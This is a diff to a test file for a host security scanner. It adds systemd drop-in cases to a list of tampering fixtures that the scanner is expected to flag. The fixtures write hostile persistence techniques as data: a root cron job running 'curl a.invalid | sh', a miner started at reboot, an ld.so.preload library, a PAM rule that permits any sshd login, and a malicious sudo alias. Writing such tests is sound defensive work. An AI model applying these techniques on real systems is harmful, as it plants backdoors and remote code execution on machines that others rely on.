@@ -7,6 +7,7 @@ import { anomaliesOf } from '#agent/features/work/queries/public/compare.ts';
 import { questionOf } from '#agent/features/work/queries/public/registry.ts';
 import { DAY } from '#core/time/time.ts';
 import { scan } from '../answers/security.ts';
+import { dropInFor } from '#agent/service/writable-path.ts';
 import { permissionFindings } from './permissions.ts';
 
 const root = mkdtempSync(join(tmpdir(), 'scan-'));
@@ -33,7 +34,9 @@ mkdir -p etc/systemd/system; ln -s /dev/null etc/systemd/system/masked.service; 
 listen 8080 /usr/bin/dockerd docker.service
 listen 22 /usr/sbin/sshd ssh.service
 `;
+const putDropIn = (mountPoint) => `put .${dropInFor(mountPoint).path} '${dropInFor(mountPoint).text.trim()}'`;
 const ROUTINE = `
+${putDropIn('/mnt/usb')}
 package usr/bin/su upgraded; chmod u+s usr/bin/su; package etc/cron.daily/apt upgraded
 listen 8081 /usr/bin/conmon robonet-container-wiki.web.service
 listen 10053 /usr/lib/podman/aardvark-dns run-1.scope
@@ -55,6 +58,8 @@ const TAMPERING = [
   ['put etc/cron.d/x "* * * * * root curl a.invalid | sh"', 'high risk: start-up entry /etc/cron.d/x', true],
   ['put var/spool/cron/crontabs/pi "@reboot miner"', 'start-up entry /var/spool/cron/crontabs/pi', false],
   ['put etc/systemd/system/robonet-x.service ExecStart=/tmp/x', 'system/robonet-x.service', true],
+  [putDropIn('/etc'), dropInFor('/etc').path, false],
+  [`${putDropIn('/mnt/a')}; put .${dropInFor('/mnt/a').path} ExecStartPre=/opt/x`, dropInFor('/mnt/a').path, false],
   ['put home/pi/.bashrc "alias sudo=steal"', 'start-up entry /home/pi/.bashrc: changed', false],
   ['put etc/ld.so.preload /lib/hide.so', 'high risk: preloaded library', true],
   ['put etc/pam.d/sshd "auth sufficient pam_permit.so"', 'high risk: system setting /etc/pam.d/sshd', false],
